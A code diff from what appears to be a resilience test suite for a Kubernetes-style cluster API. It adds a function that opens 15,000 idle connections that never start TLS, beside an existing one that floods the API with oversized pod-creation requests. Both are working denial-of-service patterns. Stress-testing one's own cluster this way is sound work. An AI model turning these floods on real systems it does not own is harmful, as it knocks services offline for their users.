@@ -5,7 +5,7 @@ import socket
 import time
 
 from attacker import MERGE_PATCH, PODS, pod_spec
-from cluster import MAPS, expect, until
+from cluster import MAPS, WAIT_SECONDS, api, expect, until
 from custom_resources import DEFINITIONS, TABLE, definition
 
 APPS = "/apis/apps/v1/namespaces/default"
@@ -224,3 +224,14 @@ def empty_containers(attacker):
     for count in 9_000, 1_024, 600, 100, 20:
         body = json.dumps(named("p", spec={"containers": [{}] * count}), separators=(",", ":"))
         attacker.repeat(lambda _: attacker.ask("POST", PODS, body), 10**6, threads=1_500, seconds=3)
+
+
+def silent_connections(attacker):
+    """Thousands of connections to the leader's API that never begin their TLS handshake."""
+    connections = []
+
+    def connect(_):
+        connections.append(socket.create_connection(api(attacker.leader), WAIT_SECONDS))
+
+    attacker.repeat(connect, 15_000, threads=4, seconds=8)
+    time.sleep(5)
